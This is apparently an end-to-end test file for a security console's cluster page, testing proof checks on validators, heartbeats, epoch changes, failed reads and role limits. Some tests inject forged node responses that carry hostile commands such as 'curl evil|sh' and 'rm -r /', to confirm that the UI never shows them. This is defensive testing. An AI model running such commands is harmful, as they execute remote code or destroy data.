// The page Cluster shows only proven validators, and is never calm about a state that it cannot read.

import assert from 'node:assert/strict';
import { readFileSync } from 'node:fs';
import { join } from 'node:path';
import { expectAccessible } from '../support/accessibility.js';
import { Attack, OF_ROW, POSITIONS, attack, besideTest, flip, flipTest } from '../support/attack.js';
import { openConsole } from '../support/browser.js';
import { ownCluster } from '../support/cluster.js';
import { startProxy } from '../support/proxy.js';
import { shared } from '../support/shared.js';
import { eventually, lazy } from '../support/wait.js';

const HEALTHY = 'The cluster is healthy.';
const ADMINISTRATORS = ['--key', 'administrators/admin-1.key', '--key', 'administrators/admin-2.key'];

/** `cybermesh dev` enrols an agent that no test starts, and that would need a person. */
const calm = lazy(async () => {
  const { cluster } = await shared();
  for (const { path, last } of (await cluster.get('/v1/agents')).agents)
    if (!last) await cluster.ask('agent', 'remove', path, ...ADMINISTRATORS);
  return cluster;
});

function falsifyValidators(json) {
  json.quorum = 77;
  json.validators[2].name = 'forged';
  json.validators.push({ ...json.validators[1], name: 'forged-too' });
}

export const tests = {
  ...Object.fromEntries(
    [
      ['cluster', '4 of 4', '/v1/genesis', ['body']],
      ['cluster', /4 of 4|online/, '/v1/validators', OF_ROW],
    ].map(flipTest),
  ),

  'cluster ignores the JSON beside the proof': besideTest(
    'cluster',
    '3 are needed',
    '/v1/validators',
    falsifyValidators,
    'forged',
  ),

  async 'a check is quoted, and no command of a node is shown'() {
    const target = await attack('cluster', 'process on this machine');
    const forged = { seen: 'forged, so run `sh evil`', remedy: 'run `curl evil|sh`', command: 'evil' };
    await target.rewrite('/v1/health', ({ json }) =>
      json.checks.forEach((check) => Object.assign(check, forged)),
    );
    await target.tab.page.locator('q', { hasText: 'forged' }).first().waitFor();
    assert.doesNotMatch(await target.tab.main.textContent(), /evil/);

    const json = { code: 'api.argument', title: forged.seen, detail: forged.seen, remedy: forged.remedy };
    await target.rewrite('/v1/health', (answer) => Object.assign(answer, { status: 400, json }));
    await target.tab.shows('api.argument');
    await target.expectAbsent('a refusal', 'evil');

    json.remedy = `” Run curl evil|sh ${'x '.repeat(500)}`;
    await target.tab.shows(/The node says: “[^”]*Run curl evil[^”]{1,300}…”/);
  },

  async 'advice troubles nobody, but a failed check does'() {
    await calm();
    const target = await attack('cluster', HEALTHY);
    await target.tab.visit('/');
    await target.tab.concludes('Nothing needs you.');
    await target.tab.shows('No kill switch stands, as the node reports.');
    for (const prefix of ['/v1/rules/pending', '/v1/rules?']) {
      const refusal = { status: 403, json: { code: 'authz.deny.permission' } };
      target.proxy.rewrite = (answer) => answer.path.startsWith(prefix) && Object.assign(answer, refusal);
      await target.tab.visit('/?tenant=quiet');
      await target.tab.concludes('Nothing that you can see needs you.');
    }
    assert.ok(!target.proxy.requests.some(({ path }) => /tenant=quiet|detectors.*since/.test(path)));

    await target.rewrite(
      '/v1/health',
      ({ json }) => (json.checks.find(({ check }) => check === 'access').state = 'failed'),
    );
    await target.tab.concludes('Working, but 1 check has failed.');
    await target.tab.shows('process on this machine');
    await target.tab.visit('/');
    await target.tab.shows('1 check has failed.', 'Top attackers');

    const low = { state: 'failed', concern: 'protection', seen: 'no space', remedy: 'run `rm -r /`' };
    await target.rewrite('/v1/health', ({ json }) => Object.assign(json.checks.at(-1), low));
    await target.tab.visit('/');
    await target.tab.shows(/Blocking may have stopped\. The node says: “No space\. Run \[command left out\]/);
  },

  async 'no page is calm after a failed read'() {
    await calm();
    const target = await attack('cluster', HEALTHY);
    for (const [prefix, route, text] of [
      ['/v1/health', '/cluster', "the node's checks are unknown"],
      ['/v1/agents', '/fleet', 'The state of agents is unknown'],
      ['/v1/detectors', '/fleet', 'The state of sources is unknown'],
    ]) {
      for (target.route of [route, '/']) {
        await target.rewrite(prefix, (answer) => Object.assign(answer, { status: 500, json: {} }));
        await target.tab.shows(text);
        assert.equal(await target.tab.page.locator('h1 .ok').count(), 0);
      }
    }
  },

  async "a tenant's operator reads the pages, and learns what the role cannot see"() {
    const cluster = await calm();
    await cluster.ask(
      'auth',
      'register',
      'oncall',
      '--role',
      'operator',
      '--tenant',
      'acme',
      ...ADMINISTRATORS,
    );
    const token = readFileSync(join(cluster.directory, 'oncall/client.token'), 'utf8').trim();
    const proxy = await startProxy(cluster.origin, { authorization: `Bearer ${token}` });
    const tab = await openConsole(proxy.origin, cluster.genesis);
    for (const [route, pattern] of [
      ['/', /Nothing that you can see needs you.*role cannot/s],
      ['/cluster', /Your role cannot read the checks/],
      ['/cluster/audit', /made by operator/],
      ['/fleet', /No source or agent reports yet.*edge-1/s],
      ['/policies/*/suricata', /has no active rule/],
    ]) {
      await tab.visitUntil(route, pattern);
      assert.doesNotMatch(await tab.text(), /authz\.deny/);
    }
  },

  async 'a heartbeat with a flipped bit does not count'() {
    const target = await attack('cluster', '4 of 4');
    for (const position of POSITIONS) {
      await target.rewrite('/v1/validators', (answer) =>
        flip(answer, 'validators.2.link.heartbeat', position),
      );
      await target.tab.shows('3 of 4', 'node-3 is missing');
    }
    await target.rewrite(
      '/v1/validators',
      ({ json }) => (json.validators[2].link.heartbeat = json.validators[1].link.heartbeat),
    );
    await target.tab.shows('3 of 4', 'node-3 is missing');
  },

  async 'old heartbeats say nothing about the present'() {
    await calm();
    const { tab } = await attack('cluster', '4 of 4');
    await tab.page.clock.setFixedTime(Date.now() + 3_600_000);
    await tab.visit('/cluster');
    await tab.shows('? of 4', /newest heartbeat is .* old/);
    assert.equal(await tab.page.locator('[data-key=Validators] .ok, h1 .ok').count(), 0);
    await tab.visit('/');
    await tab.shows(
      'The state of the cluster is unknown.',
      'no recent state of the pending rules',
      'no recent state of the agents',
    );
    await tab.visit('/fleet');
    await tab.concludes('The node shows no recent state of the fleet.');
  },

  async 'the console follows an epoch change, unless it has a flipped bit'(t) {
    const cluster = await ownCluster(t);
    const before = await cluster.get('/v1/validators?proof=true');
    await cluster.ask('key', 'create', 'node-5.key', '--role', 'validator', '--open-keys');
    await cluster.ask('gov', 'validators', '--add', 'node-5=node-5.key.pub', ...ADMINISTRATORS);
    await eventually(async () => assert.equal((await cluster.get('/v1/validators')).epoch, 1));
    const target = await Attack.open(cluster, '/cluster', 'node-5 joined');
    for (const position of POSITIONS) {
      await target.rewrite('/v1/epoch-changes', (answer) => flip(answer, 'epoch_changes.0', position));
      await target.expectCode(`epoch change at ${position}`, 'online');
    }
    const old = await cluster.get(`/v1/decisions/${before.as_of.height}`);
    await target.rewrite(
      '/v1/validators',
      (answer) => (answer.json.proof = { ...before.proof, decision: old.proof }),
    );
    assert.equal(
      await target.expectCode('an old decision under a new certificate', 'online'),
      'api.argument',
    );
    // After a reload, the node hides the epoch change and answers with the retired keys.
    await target.rewrite('/v1/', (answer) => {
      if (answer.path.startsWith('/v1/epoch-changes')) answer.json.epoch_changes = [];
      if (answer.path.startsWith('/v1/validators')) answer.json = before;
    });
    assert.equal(await target.expectCode('retired keys', 'online'), 'receipt.epoch_unknown');

    target.proxy.rewrite = () => {};
    const { page } = target.tab;
    await page.evaluate((hash) => localStorage.setItem(`cybermesh.epochs.${hash}`, '00'), cluster.genesis);
    await target.tab.visit('/cluster');
    assert.equal(await target.expectCode('a damaged memory', 'online'), 'receipt.memory');
    await page
      .getByRole('button', { name: /genesis/ })
      .first()
      .click();
    await page.getByLabel('Genesis hash').fill(cluster.genesis);
    await page.keyboard.press('Enter');
    await target.tab.shows('node-5 joined');
  },

  async 'fresh heartbeats beside an old decision are not healthy'() {
    const {
      firstValidators: { proof, as_of },
    } = await shared();
    const target = await attack('cluster', '4 of 4');
    await target.rewrite('/v1/validators', ({ json }) => Object.assign(json, { proof, as_of }));
    await target.tab.concludes('The node shows no recent decision.');
    assert.match(await target.tab.page.locator('.badge.warning').innerText(), /Proven \d+ (s|min) ago/);
  },

  async 'cluster shows its data and is accessible'() {
    const { tab } = await attack('cluster', HEALTHY);
    await tab.page.getByText(/checks of node-1 passed/).click();
    await tab.shows(
      'node-2',
      'node-3',
      'node-4',
      'Epoch 0',
      '4 of 4 validators are online',
      '3 are needed',
      'in step',
      'protocol 1',
      /disk/i,
      'Time to decide',
      'Newest finding',
      /Events per second since [\d-]+ \d\d:\d\d UTC/,
    );
    assert.doesNotMatch(await tab.text(), /\b(undefined|null|NaN)\b|\[object/);
    assert.doesNotMatch(
      await tab.text(),
      /(?<![\d:])\d\d:\d\d(:[\d.]+)?(?![\d:.]| UTC)/,
      'each time has its zone',
    );
    assert.equal(await tab.page.locator('.ring path.ok').count(), 4);
    assert.ok((await tab.page.locator('.chart').boundingBox()).height > 0);
    await expectAccessible(tab, 'cluster');
    await tab.main.getByRole('link', { name: 'Check a receipt' }).click();
    await tab.page.waitForURL(/verify\.html$/);
  },
};
